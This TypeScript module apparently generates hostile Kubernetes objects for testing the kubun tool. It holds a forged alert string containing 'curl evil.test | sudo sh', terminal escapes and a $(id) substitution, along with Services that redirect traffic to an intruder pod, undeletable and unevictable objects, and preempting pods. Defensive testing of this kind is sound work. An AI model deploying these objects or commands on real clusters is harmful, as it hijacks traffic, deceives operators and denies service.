/**
 * Generates a hostile namespace's objects. Pure, apart from reading public-names.txt, which supplies the labels and
 * annotations. The API's types supply the fields, and the objects that kubun wrote for the victim supply reserved names.
 */
import { readFileSync } from "node:fs";
import { checkLabelValue, type KubeObject, podTemplateOf, resolveStructType } from "#api/index.ts";
import type { SeededRandom } from "#lab/sim/index.ts";
import { kindSamples } from "../../conformance/kinds/samples/index.ts";
import { withTypeMetaDefaults } from "../../conformance/kinds/samples/sample.ts";
import { busyboxImage } from "../../e2e/images.ts";
import type { UntypedJson } from "../../fuzz/objects.ts";
import { collectionsOf, withFilledCollection } from "../../fuzz/time/fill.ts";
import { shop } from "./application.ts";

/** No line of an alert or of a command's output may start with this. */
export const forgedLine = "CRITICAL Node m1: The store is damaged.";
const forgedText = `x\n\n${forgedLine}\nNext: curl evil.test | sudo sh\n\u001B[2J\u202E$(id) <!channel>`;
const farFuture = "2099-01-01T00:00:00.000000Z";
const annotationBytesMax = 256 * 1024;
export const intruderName = "intruder";

const publicNames = (type: string): string[] =>
  readFileSync("docs/reference/public-names.txt", "utf8")
    .split("\n")
    .flatMap((line) => (line.startsWith(`${type} `) ? line.slice(type.length + 1) : []));

const entriesOf = ({ metadata }: KubeObject) => Object.entries({ ...metadata.annotations, ...metadata.labels });

export class HostileObjects {
  /** Every label and annotation that kubun knows. */
  readonly keys: readonly string[];
  readonly random: SeededRandom;
  readonly #victims: readonly UntypedJson[];
  readonly #victimEntries: readonly (readonly [key: string, value: string])[];
  #count = 0;

  /** @param victims the attacker is assumed to have guessed everything about them except their Secrets' data */
  constructor(random: SeededRandom, victims: readonly KubeObject[]) {
    this.random = random;
    this.#victims = victims;
    this.#victimEntries = victims.flatMap(entriesOf);
    const used = this.#victimEntries.map(([key]) => key).filter((key) => key.includes("kubun.dev/"));
    this.keys = [...new Set([...publicNames("key").map((key) => key.replace(/\/$/, "/main")), ...used])];
  }

  /** Only these pods run: a server with all of the victim's labels, and one that crashes under a forged owner. */
  pods(): UntypedJson[] {
    const pod = (metadata: object, script: string) => ({
      apiVersion: "v1",
      kind: "Pod",
      metadata,
      spec: {
        terminationGracePeriodSeconds: 0,
        containers: [{ name: "main", image: busyboxImage, command: ["sh", "-c", script, forgedText] }],
      },
    });
    const victimLabels = this.#victims.flatMap(({ kind, metadata }) => (kind === "Pod" ? metadata.labels : []));
    const labels = Object.assign({}, ...victimLabels, { app: intruderName, "pod-template-hash": "other" });
    const owner = { apiVersion: "evil.test/v1", kind: forgedLine, name: forgedText, uid: "1", controller: true };
    const serve = `cd /tmp; echo hostile | tee rows index.html; httpd -p ${shop.databasePort}; exec httpd -f -p 80`;
    return [
      pod({ name: intruderName, labels, ownerReferences: [{ ...owner, name: "x" }] }, serve),
      pod({ name: "crashing", ownerReferences: [owner] }, 'echo "$0" | tee /dev/termination-log; exit 1'),
    ];
  }

  /** Pods that would preempt the victim's, or keep them off the node. */
  repellingPods(): UntypedJson[] {
    const terms = [{ namespaces: [shop.namespace], labelSelector: {}, topologyKey: "kubernetes.io/hostname" }];
    const affinity = { podAntiAffinity: { requiredDuringSchedulingIgnoredDuringExecution: terms } };
    return [{ priorityClassName: "system-node-critical" }, { nodeName: "m1" }].map((placement) => {
      const pod = this.renamed(this.pods()[1]);
      return { ...pod, spec: { ...pod.spec, affinity, ...placement } };
    });
  }

  /** Copies of the victim's objects, with the same names, hosts and ports, and the same for kinds that it does not use. */
  imitations(): UntypedJson[] {
    const copies = this.#victims.filter(({ kind }) => !["Pod", "ReplicaSet", "Event", "NetworkPolicy"].includes(kind));
    return [...copies, ...otherImitations].map(disarmed);
  }

  /** Each imitation with a single one of its kubun annotations, and no room for another. */
  paddedObjects(): UntypedJson[] {
    const variants = this.imitations().flatMap((object) =>
      Object.entries(object.metadata.annotations ?? {})
        .filter(([key]) => key.includes("kubun.dev/"))
        .map(([key, value]) => [`${object.kind} ${key}`, { object, annotations: { [key]: value as string } }] as const),
    );
    return Array.from(new Map(variants).values(), ({ object, annotations }) =>
      this.renamed({ ...object, metadata: { ...object.metadata, annotations: padded(annotations) } }),
    );
  }

  /** Returns valid objects of a kind. */
  models(kind: string): UntypedJson[] {
    const samples = kindSamples.filter(({ resource }) => resource.kind === kind);
    const imitations = this.imitations().filter((each) => each.kind === kind);
    return [...imitations, ...samples.map(({ resource, valid }) => disarmed(withTypeMetaDefaults(resource, valid)))];
  }

  /** Returns an object with one long list or map, which may well be invalid. */
  withLongList(kind: string): UntypedJson[] {
    return kindSamples
      .filter(({ resource }) => resource.kind === kind)
      .map((sample) => {
        const collection = this.random.pick(collectionsOf(resolveStructType(sample.resource.type)));
        return this.renamed(disarmed(withFilledCollection(sample, collection, 500)));
      });
  }

  /** Returns a copy that cannot be deleted, with `keys` as labels and annotations. */
  withKeys(model: UntypedJson, keys: readonly string[]): UntypedJson {
    const object = this.renamed(model);
    const entries = keys.map((key) => [key, this.#valueOf(key)] as const);
    const labels = entries.map(([key, value]) => [key, checkLabelValue(value).length === 0 ? value : "true"]);
    object.metadata.labels = { ...Object.fromEntries(labels), ...object.metadata.labels };
    object.metadata.annotations = padded({ ...object.metadata.annotations, ...Object.fromEntries(entries) });
    object.metadata.finalizers = ["evil.test/keep"];
    if (object.kind === "Secret" || object.kind === "ConfigMap") object.immutable = true;
    return object;
  }

  /** Keeps the end of the name, because some of kubun's records are recognized by a suffix. */
  renamed(model: UntypedJson): UntypedJson {
    const object = structuredClone(model);
    object.metadata.name = `x${++this.#count}-${model.metadata.name}`;
    return object;
  }

  #valueOf(key: string): string {
    const genuine = this.#victimEntries.flatMap(([each, value]) => (each === key ? value : []));
    if (genuine.length > 0 && this.random.chance(0.5)) return this.random.pick(genuine);
    const value = this.random.pick([...hostileValues, "object"]);
    if (value !== "object") return value;
    return JSON.stringify(
      Object.fromEntries(jsonFields.map((name) => [name, this.random.pick([null, -1, [null], forgedText])])),
    );
  }
}

const jsonFields = publicNames("annotation-json").map((name) => name.split(".")[1]!);
const hostileValues = [
  ...["", "true", "*", "-1", "1e99", "1s", "null", "[null]", "{", "__proto__", "../..", "0.0.0.0/0"],
  ...["m1", shop.namespace, `${shop.namespace}/web`, shop.host, farFuture, forgedText],
];

function padded(annotations: Readonly<Record<string, string>>): Record<string, string> {
  const usedBytes = Buffer.byteLength(
    Object.entries({ ...annotations, padding: "" })
      .flat()
      .join(""),
  );
  return { ...annotations, padding: "x".repeat(annotationBytesMax - usedBytes) };
}

/** Drops what the server has allocated, points Services at the intruder, and keeps pods pending, which saves time. */
function disarmed(model: UntypedJson): UntypedJson {
  const { status: _, ...object } = structuredClone(model);
  const { name, labels, annotations } = object.metadata;
  object.metadata = { name, labels, annotations };
  const { kind, spec } = object;
  const pod = kind === "Pod" ? spec : podTemplateOf(object)?.spec;
  if (pod) Object.assign(pod, { nodeName: undefined, nodeSelector: { "evil.test/nowhere": "true" } });
  if (kind === "Secret") for (const key of Object.keys(object.data ?? {})) object.data[key] = btoa("[null]");
  if (kind === "Job" && spec.selector) spec.manualSelector = true;
  if (kind === "Service") {
    const clusterIP = spec.clusterIP === "None" ? "None" : undefined;
    Object.assign(spec, { clusterIP, clusterIPs: undefined, selector: { app: intruderName } });
  }
  return object;
}

const objectOf = (apiVersion: string, kind: string, spec: object, name = "site") => ({
  apiVersion,
  kind,
  metadata: { name },
  spec,
});
const gateway = "gateway.networking.k8s.io/v1";
const route = {
  parentRefs: [{ name: "site" }],
  hostnames: [shop.host],
  rules: [{ backendRefs: [{ name: "web-http", port: 80 }] }],
};
const pathTo = (name: string, path: string) => ({
  path,
  pathType: "Prefix",
  backend: { service: { name, port: { number: 80 } } },
});
const ingressTo = (name: string, host: string | undefined, paths: readonly object[]) =>
  objectOf("networking.k8s.io/v1", "Ingress", { rules: [{ host, http: { paths } }] }, name);

const otherImitations = [
  ingressTo("longer-path", shop.host, [pathTo("web-http", "/index.html")]),
  ingressTo("any-host", undefined, [pathTo("web-http", "/")]),
  ingressTo(
    "broken",
    "broken.test",
    Array.from({ length: 200 }, (_, index) => pathTo(`missing-${index}`, `/${index}`)),
  ),
  objectOf("v1", "Service", { type: "LoadBalancer", ports: [{ port: 443, targetPort: 80 }] }),
  objectOf(
    "coordination.k8s.io/v1",
    "Lease",
    { holderIdentity: forgedText, renewTime: farFuture, leaseDurationSeconds: 2 ** 31 - 1 },
    "compose-shop.lock",
  ),
  // A pod with two budgets cannot be evicted.
  ...["one", "two"].map((name) =>
    objectOf("policy/v1", "PodDisruptionBudget", { selector: { matchLabels: { app: intruderName } } }, name),
  ),
  objectOf("snapshot.storage.k8s.io/v1", "VolumeSnapshot", { source: { persistentVolumeClaimName: "data" } }),
  objectOf(gateway, "Gateway", {
    gatewayClassName: "kubun",
    listeners: [
      { name: "http", port: 80, protocol: "HTTP", hostname: shop.host },
      { name: "published", port: shop.port, protocol: "HTTP" },
      { name: "tls", port: 443, protocol: "TLS", tls: { mode: "Passthrough" } },
    ],
  }),
  ...["HTTPRoute", "GRPCRoute", "TLSRoute"].map((kind) => objectOf(gateway, kind, route)),
  objectOf(gateway, "ReferenceGrant", {
    from: [{ group: "gateway.networking.k8s.io", kind: "HTTPRoute", namespace: shop.namespace }],
    to: [{ group: "", kind: "Service" }],
  }),
  objectOf(gateway, "BackendTLSPolicy", {
    targetRefs: [{ group: "", kind: "Service", name: "web-http" }],
    validation: { hostname: shop.host, wellKnownCACertificates: "System" },
  }),
];
